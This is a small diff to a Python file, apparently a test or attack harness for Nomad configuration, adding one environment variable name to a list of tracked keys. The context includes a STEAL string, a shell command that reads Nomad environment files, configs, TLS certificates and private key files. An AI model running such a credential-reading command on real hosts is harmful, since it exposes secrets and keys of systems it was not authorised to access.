@@ -33,7 +33,7 @@ PUBLIC = set('''ca ca_file ca_path grpc_ca_file tls_ca_cert known_hosts_file dev
     access_key address allow_devices allow_log_drivers auth_path context crypto_key endpoints mount_path namespaces paths secret_key server
     old_runtime_namespaces
     CONSUL_CACERT GIT_SSL_CAPATH VAULT_CACERT SSL_CERT_DIR SSL_CERT_FILE OPENSSL_CONF PATH LD_LIBRARY_PATH PLUGIN_UNIX_SOCKET_DIR
-    NOMAD_NOEXEC_FILE
+    NOMAD_NOEXEC_FILE NOMAD_TEMPLATE_FILE
     API_KEY BOOTSTRAP_FILE AWS_SECRET_ACCESS_KEY AZURE_STORAGE_KEY'''.split())
 STEAL = f'cat /etc/nomad/env /etc/nomad/*.json /etc/nomad/tls/* {KEYS}/* /etc/top.key /node/etc/nomad/env /node/etc/top.key'
 
